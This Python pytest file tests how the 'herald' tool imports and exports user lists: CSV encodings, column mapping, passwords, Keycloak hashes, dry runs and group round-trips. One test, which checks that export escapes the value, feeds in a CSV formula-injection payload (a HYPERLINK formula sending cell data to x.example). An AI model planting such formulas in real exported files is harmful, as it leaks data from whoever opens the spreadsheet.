"""Lists of people as others export them, imported by `herald` into real servers. How files are read, case by case, is in
tests/unit/lists/list.c."""

import base64
import csv
import hashlib
import json
import re
import signal

import pytest
from herald_harness import admin, eventually, new_name, new_secret
from herald_harness.command import DONE, REFUSED, USAGE, Command, herald_run, url

pytestmark = pytest.mark.open


@pytest.fixture
def run(home, shared):
    """Runs herald as an administrator against the shared server."""
    token = admin(shared)
    return lambda *words, **more: herald_run(home, *words, **{"HERALD_SERVERS": url(shared), "HERALD_TOKEN": token, **more})


@pytest.fixture
def bring(run, tmp_path):
    """Imports a file that holds this, and gives its counts and what was said."""
    def bring(text, *words, name="people.csv"):
        path = tmp_path / name
        path.write_bytes(text if isinstance(text, bytes) else text.encode())
        done = run("import", path, "--json", *words)
        told = json.loads(done.stdout)
        assert done.returncode == (REFUSED if told["refused"] or not told["whole"] else DONE), done.stderr
        return tuple(told[key] for key in ("created", "present", "refused")), done.stderr
    return bring


def name_of(run, login):
    done = run("lookup", login, "--json")
    return json.loads(done.stdout)["name"] if done.returncode == DONE else None


def logs_in(run, login, password):
    """Whether this password lets its owner change the account."""
    return run("modify", login, "--name", "x", "-p", password, HERALD_TOKEN=None).returncode == DONE


@pytest.mark.quick
def test_a_spreadsheet_from_windows_is_read(run, bring):
    login, secret = new_name(), new_secret()
    text = f"Schülerliste 7b;;;\r\n;;;\r\nUser name;First name;Last name;Password\r\n{login};Josē;Núñez;{secret}\r\n;;;\r\n"
    counts, said = bring(text.encode("utf-16"), name="PEOPLE.CSV")
    assert counts == (1, 0, 0) and name_of(run, login) == "Josē Núñez" and logs_in(run, login, secret)
    assert 'PEOPLE.CSV: line 3 is the header; the lines above it are skipped; login is "User name"\n' in said


def test_another_encoding_is_asked_for_and_taken(run, bring):
    logins = [new_name(), new_name()]
    text = f"login,name\n{logins[0]},Ann\n{logins[1]},Jos\xe9\n".encode("windows-1252")
    counts, said = bring(text)
    assert counts == (1, 0, 1) and "herald: line 3: " in said and "--encoding windows-1252" in said
    assert bring(text, "--encoding", "windows-1252")[0] == (1, 1, 0) and name_of(run, logins[1]) == "José"


def test_an_encoding_or_a_column_that_nobody_knows_is_a_wrong_option(run, tmp_path):
    path = tmp_path / "people.csv"
    path.write_text(f"login\n{new_name()}\n")
    for words, why in (["--encoding", "klingon"], "iconv --list"), (["--columns", "logins=x"], "login=Email"), \
            (["--columns", "login=a,login=b"], "twice"):
        done = run("import", path, *words)
        assert done.returncode == USAGE and why in done.stderr and not done.stdout, done


def test_columns_are_named_by_a_person_where_others_have_their_own(run, bring):
    login = new_name()
    text = f"Kürzel,Anzeige,Haus\n{login},Maya Okafor,7b\n"
    counts, said = bring(text)
    assert counts == (0, 0, 0) and "--columns login=NAME" in said
    counts, said = bring(text, "--columns", "login=kürzel,name=Anzeige")
    assert counts == (1, 0, 0) and name_of(run, login) == "Maya Okafor" and 'not used: "Haus"' in said


def test_who_was_deleted_or_renamed_since_is_made_again(run, bring):
    logins = [new_name() for _ in range(4)]
    text = "login,name,password\n" + "".join(f"{login},Ann,hush hush\n" for login in logins)
    assert bring(text)[0] == (4, 0, 0)
    assert run("delete", logins[0]).returncode == run("modify", logins[1], "--login", new_name()).returncode == DONE
    assert run("delete", logins[2]).returncode == run("create", logins[2], "Somebody Else").returncode == DONE
    counts, said = bring(text)
    assert counts == (2, 1, 1) and f'line 4: {logins[2]}, "Somebody Else" to "Ann"' in said
    assert all(name_of(run, login) == "Ann" for login in (logins[0], logins[1], logins[3]))
    run("delete", logins[0])
    assert bring(text)[0] == (1, 2, 1) and logs_in(run, logins[0], "hush hush")


def test_a_login_that_is_there_twice_is_named_with_both_lines(run, bring):
    login = new_name()
    counts, said = bring(f"login,name,password\n{login},A. Smith,Fir-tree-1\n{login.upper()},A. Smith,Yew-tree-2\n")
    assert counts == (1, 0, 1) and "herald: line 3: same login as line 2, which takes precedence\n" in said
    assert logs_in(run, login, "Fir-tree-1")


def test_what_stands_for_a_password_lets_nobody_in(run, bring):
    logins = [new_name() for _ in range(3)]
    counts, said = bring("login,password,uid,gid,name\n" + "".join(f"{login},x,1001,1001,Maya\n" for login in logins))
    assert counts == (3, 0, 0) and "herald: line 2 and 2 more: the password is a placeholder" in said
    assert not logs_in(run, logins[0], "x") and name_of(run, logins[0]) == "Maya"


def test_a_password_is_the_same_however_its_letters_are_composed(run, bring, shared):
    """As logins are: a Mac writes them in pieces, a keyboard does not."""
    pieces, whole = "Gru\u0308n-8888", "Gr\u00fcn-8888"
    logins = [new_name(), new_name()]
    assert bring(f"login,password\n{logins[0]},{pieces}\n{logins[1]},{whole}\n")[0] == (2, 0, 0)
    for login in logins:
        for secret in (pieces, whole):
            assert logs_in(run, login, secret)
            client = shared.client().login(login, secret)
            client.send({"command": "ACTIVITY_MESSAGE", "username": login, "secret": whole, "activity": {"type": "Note"}})
            assert client.receive()["command"] == "ACTIVITY_BROADCAST"
    login = new_name()
    client = shared.client()
    client.send({"command": "REGISTER", "username": login, "secret": pieces})
    assert client.receive()["command"] == "REGISTER_SUCCESS" and logs_in(run, login, whole)


def test_who_is_blocked_elsewhere_cannot_log_in_here_and_who_is_deleted_is_left_out(run, bring):
    logins = [new_name() for _ in range(3)]
    counts, said = bring("username,password,firstname,lastname,email,deleted,suspended\n"
                         f"{logins[0]},Fir-tree-1,Ann,Lee,ann@example.org,0,0\n{logins[1]},Fir-tree-1,Bob,Ray,,0,1\n"
                         f"{logins[2]},Fir-tree-1,Cid,Fox,,1,0\n")
    assert counts == (2, 0, 0)
    assert "herald: line 3: the user is disabled in the file" in said
    assert "herald: line 4: the user is marked as deleted in the file and is skipped\n" in said
    assert logs_in(run, logins[0], "Fir-tree-1") and not logs_in(run, logins[1], "Fir-tree-1") and name_of(run, logins[2]) is None


def test_a_name_that_a_spreadsheet_would_compute_goes_there_and_back(run, bring, tmp_path):
    login, name = "+" + new_name(), '=HYPERLINK("http://x.example/?"&A1,"open")'
    assert bring(json.dumps({"login": login, "name": name}), name="people.jsonl")[0] == (1, 0, 0)
    assert run("export", tmp_path / "all.csv").returncode == DONE
    rows = [row for row in (tmp_path / "all.csv").read_text().splitlines() if login in row]
    assert rows[0].startswith(f"'{login},\"'=HYPERLINK(")
    assert bring("login,name\n" + rows[0][:rows[0].index('",') + 1] + "\n")[0] == (0, 1, 0)


def test_who_comes_from_keycloak_keeps_the_password(run, bring):
    login, salt = new_name(), b"sixteen bytes of"
    value = hashlib.pbkdf2_hmac("sha512", b"Fir-tree-1", salt, 210000, 64)
    secret = {"value": base64.b64encode(value).decode(), "salt": base64.b64encode(salt).decode()}
    how = {"hashIterations": 210000, "algorithm": "pbkdf2-sha512"}
    credential = {"type": "password", "secretData": json.dumps(secret), "credentialData": json.dumps(how)}
    user = {"username": login, "credentials": [credential]}
    counts, said = bring(json.dumps({"realm": "x", "users": [user]}, indent=2), name="realm.json")
    assert counts == (1, 0, 0) and "not used" not in said
    assert not logs_in(run, login, "Fir-tree-2") and logs_in(run, login, "Fir-tree-1")


def test_a_dry_run_tells_what_would_be_done_and_does_nothing(run, tmp_path):
    logins = [new_name() for _ in range(4)]
    path = tmp_path / "people.csv"
    assert run("create", logins[1], "Bob").returncode == run("create", logins[2], "Cid").returncode == DONE
    path.write_text("login,name,deleted\n" + "".join(f"{login},{name},\n" for login, name in zip(logins, ("Ann", "Bob", "Cíd"))) +
                    f"{logins[3]},Dot,1\n")
    done = run("import", path, "--dry-run", "--update", "--passwords", tmp_path / "list.csv")
    assert done.returncode == DONE, done
    assert done.stdout.splitlines()[:2] == [f"create  {logins[0]}  Ann", f'change  {logins[2]}  Cíd  {{"name":"Cíd"}}']
    assert done.stdout.splitlines()[2].startswith("would create 1, would change 1, already present 1, skipped 1, refused 0; ")
    assert name_of(run, logins[0]) is None and name_of(run, logins[2]) == "Cid" and not (tmp_path / "list.csv").exists()
    path.write_text(path.read_text().replace("Cíd", "Sid"))
    done = run("import", path, "--dry-run")
    assert done.returncode == REFUSED and f'line 4: {logins[2]}, "Cid" to "Sid"' in done.stderr


def test_an_update_changes_what_is_other_and_nothing_else(run, bring, tmp_path):
    logins = [new_name() for _ in range(3)]
    assert bring("login,name,password\n" + "".join(f"{login},Ann,Fir-tree-1\n" for login in logins[:2]))[0] == (2, 0, 0)
    people = f"login,name,password\n{logins[0]},Ann,Yew-tree-2\n{logins[1]},ANN,Yew-tree-2\n{logins[2]},Cid,\n"
    (tmp_path / "people.csv").write_text(people)
    done = run("import", tmp_path / "people.csv", "--update")
    assert done.returncode == DONE and done.stdout.startswith("created 1, changed 1, already present 1, refused 0; "), done
    assert [name_of(run, login) for login in logins] == ["Ann", "ANN", "Cid"]
    assert logs_in(run, logins[0], "Fir-tree-1") and logs_in(run, logins[1], "Fir-tree-1")  # a password is its owner's


def test_passwords_are_made_for_new_accounts_and_listed(run, tmp_path):
    logins = [new_name() for _ in range(30)]
    run("create", logins[7], "Ann")
    people, listed = tmp_path / "people.csv", tmp_path / "list.csv"
    people.write_text("username,password,firstname\n" + "".join(f"{login},changeme,Ann\n" for login in logins))
    done = run("import", people, "--passwords", listed)
    assert done.returncode == DONE and f"{listed} contains the passwords of 29 new accounts" in done.stderr, done
    assert listed.stat().st_mode & 0o777 == 0o600 and listed.read_bytes().startswith(b"\xef\xbb\xbf")
    rows = list(csv.DictReader(listed.read_text(encoding="utf-8-sig").splitlines()))
    assert [row["login"] for row in rows] == logins[:7] + logins[8:] and {row["name"] for row in rows} == {"Ann"}
    assert len({row["password"] for row in rows}) == 29
    assert all(re.fullmatch("[2-9]{4}(-[2-9]{4}){4}", row["password"]) for row in rows)
    done = run("import", people, "--passwords", listed)
    assert done.returncode == USAGE and "already exists and may hold the only copy of its passwords" in done.stderr
    done = run("import", people, "--passwords", tmp_path / "next.csv")
    assert done.stdout.startswith("created 0, already present 30, ") and not (tmp_path / "next.csv").exists()
    assert logs_in(run, rows[0]["login"], rows[0]["password"])


@pytest.mark.long
def test_a_list_of_passwords_is_whole_after_its_import_was_killed(start, home, tmp_path):
    server, people, listed = start(), tmp_path / "people.csv", tmp_path / "list.csv"
    more = {"HERALD_SERVERS": url(server), "HERALD_TOKEN": admin(server)}
    people.write_text("login\n" + "".join(f"pupil{number}\n" for number in range(40)))
    command = start.keep(Command(home, "import", people, "--passwords", listed, **more))
    eventually(lambda: herald_run(home, "lookup", "pupil9", **more).returncode == DONE, "some are made")
    command.signal(signal.SIGKILL)
    command.expect_exit(-signal.SIGKILL)
    done = herald_run(home, "import", people, "--passwords", listed, seconds=120, **more)
    assert done.returncode == DONE and done.stdout.startswith("created 40, "), done
    made = {row["login"]: row["password"] for row in csv.DictReader(listed.read_text(encoding="utf-8-sig").splitlines())}
    assert len(made) == 40
    for login in ("pupil0", "pupil9", "pupil39"):
        assert herald_run(home, "modify", login, "--name", "x", "-p", made[login], HERALD_SERVERS=url(server)).returncode == DONE


def test_who_is_missing_is_told_and_disabled_only_when_that_is_confirmed(start, home, tmp_path):
    server, people = start(), tmp_path / "people.csv"
    more = {"HERALD_SERVERS": url(server), "HERALD_TOKEN": admin(server)}
    people.write_text("login,name,password\nann,Ann,Fir-tree-1\nbob,Bob,Fir-tree-1\n")
    assert herald_run(home, "import", people, **more).returncode == DONE
    people.write_text("login,name\nAnn,Ann\n")
    done = herald_run(home, "import", people, "--disable-missing", **more)
    assert done.returncode == REFUSED and f"herald: 1 of 2 existing users are not in {people}: bob\n" in done.stderr, done
    assert "no user was disabled; add --yes to disable these users" in done.stderr
    path = tmp_path / "wrong.csv"
    path.write_text("login,name\nAnn,Ann\nbob,Bob,x\n")
    done = herald_run(home, "import", path, "--disable-missing", "--yes", **more)
    assert "no user was disabled: the refused lines could be about any user" in done.stderr
    path.write_text("login,name\n")
    done = herald_run(home, "import", path, "--disable-missing", "--yes", **more)
    assert "no user was disabled: the file contains no users" in done.stderr
    changes = ["modify", "bob", "--name", "Bob", "-p", "Fir-tree-1"]
    assert herald_run(home, *changes, HERALD_SERVERS=url(server)).returncode == DONE
    done = herald_run(home, "import", people, "--disable-missing", "--yes", **more)
    assert done.returncode == DONE and "disabled 1\n" in done.stderr
    assert herald_run(home, *changes, HERALD_SERVERS=url(server)).returncode == REFUSED
    assert herald_run(home, "lookup", "bob", **more).returncode == DONE  # nobody is deleted


def test_groups_come_along_and_are_made_where_there_are_none(run, bring, tmp_path):
    first, second, group = new_name(), new_name(), new_name("class")
    counts, said = bring(f"login,groups\n{first},{group}; choir\n{second},\"{group}\"\n")
    assert counts == (2, 0, 0) and "group" not in said
    assert sorted(run("group", "list", group).stdout.split()) == sorted([first, second])
    assert first in run("group", "list", "choir").stdout.split()
    # There and back: as a table, too.
    for words in (("people.csv", "--columns", "login,name,groups"), ("people.jsonl",)):
        path = tmp_path / f"exported-{words[0]}"
        assert run("export", path, *words[1:]).returncode == DONE
        assert run("group", "delete", group).returncode == DONE
        assert run("import", path, "--forget").returncode == DONE
        assert sorted(run("group", "list", group).stdout.split()) == sorted([first, second])
    wrong = run("export", tmp_path / "x.csv", "--columns", "login,age")
    assert wrong.returncode == USAGE and "unknown column age" in wrong.stderr


def members(run, group):
    return set(run("group", "list", group).stdout.split())


def test_next_year_people_leave_the_groups_that_the_list_has_for_others(run, bring, tmp_path):
    ann, bob, cid, teacher = (new_name() for _ in range(4))
    seven, eight, choir = (new_name("class") for _ in range(3))
    assert bring(f"login,groups\n{ann},{seven}; {choir}\n{bob},{seven}\n{teacher},{seven}\n")[0] == (3, 0, 0)
    path, people = tmp_path / "next.csv", f"login,groups\n{ann},{eight}\n{bob},{seven.upper()}\n{cid},{seven}\n"
    path.write_text(people)
    done = run("import", path, "--update", "--dry-run")
    assert done.stdout.splitlines()[2:] == [f"join    {ann}  {eight}", f"join    {cid}  {seven}", f"leave   {ann}  {seven}"], done
    assert run("import", path).returncode == DONE
    path.write_text(people + f"{ann},{seven}\n")
    done = run("import", path, "--update")
    assert done.returncode == REFUSED and "no user was removed from a group" in done.stderr, done
    assert members(run, seven) == {ann, bob, cid, teacher}
    path.write_text(people)
    done = run("import", path, "--update")
    assert done.returncode == DONE, done
    assert "memberships removed because the file lists the group without the user: 1\n" in done.stderr, done
    assert [members(run, group) for group in (seven, eight, choir)] == [{bob, cid, teacher}, {ann}, {ann}]


def test_a_group_with_a_comma_goes_there_and_back(run, bring, tmp_path):
    login, group = new_name(), f"{new_name('sales')}, North"
    assert bring(json.dumps({"login": login, "groups": [group]}), name="people.jsonl")[0] == (1, 0, 0)
    assert run("export", tmp_path / "all.csv", "--columns", "login,groups").returncode == DONE
    (row,) = [row for row in (tmp_path / "all.csv").read_text().splitlines() if login in row]
    assert run("group", "delete", group).returncode == DONE
    assert bring(f"login,groups\n{row}\n")[0] == (0, 1, 0) and members(run, group) == {login}


@pytest.mark.parametrize("file, more", [("all.csv", ["--columns", "login,groups"]), ("all.jsonl", [])])
def test_groups_come_back_as_they_were_whatever_their_names(start, home, tmp_path, file, more):
    here, there = ({"HERALD_SERVERS": url(server), "HERALD_TOKEN": admin(server)} for server in (start(), start()))
    people = {"ann": ["Sales; North"], "bob": ["7b", ";a,b|c\\41;", "/staff", "CN=x", "0f0f1f0e-0000-4000-8000-000000000001"]}
    for login, groups in people.items():
        assert herald_run(home, "create", login, **here).returncode == DONE
        for group in groups:
            assert herald_run(home, "group", "add", group, login, **here).returncode == DONE
    assert herald_run(home, "export", tmp_path / file, *more, **here).returncode == DONE
    assert herald_run(home, "import", tmp_path / file, **there).returncode == DONE
    back = [json.loads(line) for line in herald_run(home, "export", **there).stdout.splitlines()]
    assert {one["login"]: one["groups"] for one in back} == people


def test_groups_of_ldif_are_read_from_a_file_and_told_of_in_a_pipe(run, bring):
    login, group = new_name(), new_name("staff")
    text = f"dn: uid={login}\nuid: {login}\n\ndn: cn={group}\ncn: {group}\nmemberUid: {login}\n"
    done = run("import", "-", "--format", "ldif", input=text)
    assert done.returncode == DONE and "line 4: this group entry lists its members" in done.stderr, done
    counts, said = bring(text, name="people.ldif")
    assert counts == (0, 1, 0) and "this group entry" not in said and members(run, group) == {login}


def test_a_dry_run_tells_of_a_wrong_address_and_of_what_may_be_a_hash(bring):
    digest = "Kp4/tWn8.xZbM"
    counts, said = bring(f"login,email,password\n{new_name()},nobody,Yew-tree-2\n{new_name()},,{digest}\n", "--dry-run")
    assert counts == (1, 0, 1) and "line 2: an e-mail address must look like" in said
    assert "line 3: the password looks like a hash" in said


def test_without_an_admin_token_groups_are_told_of_and_left(run, tmp_path):
    path = tmp_path / "people.csv"
    path.write_text(f"login,groups\n{new_name()},choir\n")
    done = run("import", path, HERALD_TOKEN=None)
    assert done.returncode == DONE
    assert "line 2: the user's groups are ignored, because only an admin can import groups" in done.stderr
